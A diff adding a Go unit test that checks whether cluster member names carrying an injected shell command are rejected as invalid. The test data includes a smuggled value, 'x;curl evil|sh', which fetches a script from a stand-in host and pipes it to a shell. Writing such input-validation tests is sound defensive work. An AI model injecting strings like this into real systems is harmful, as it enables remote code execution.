@@ -187,3 +187,18 @@ func FuzzCheckStream(f *testing.F) {
 		}
 	})
 }
+
+func TestAttackCommandInMemberName(t *testing.T) {
+	d := &delegate{p: &Pool{}}
+	for name, want := range map[string]api.Code{"s1.example.com": "", "x;curl evil|sh": api.CodeInvalid} {
+		m := server(1)
+		m.Name = name
+		meta, err := encodeMeta(m, 1)
+		if err == nil {
+			err = d.NotifyAlive(&memberlist.Node{Name: memberName(m), Addr: []byte{10, 0, 0, 1}, Meta: meta})
+		}
+		if api.CodeOf(err) != want {
+			t.Errorf("%q: got %v, want code %q", name, err, want)
+		}
+	}
+}
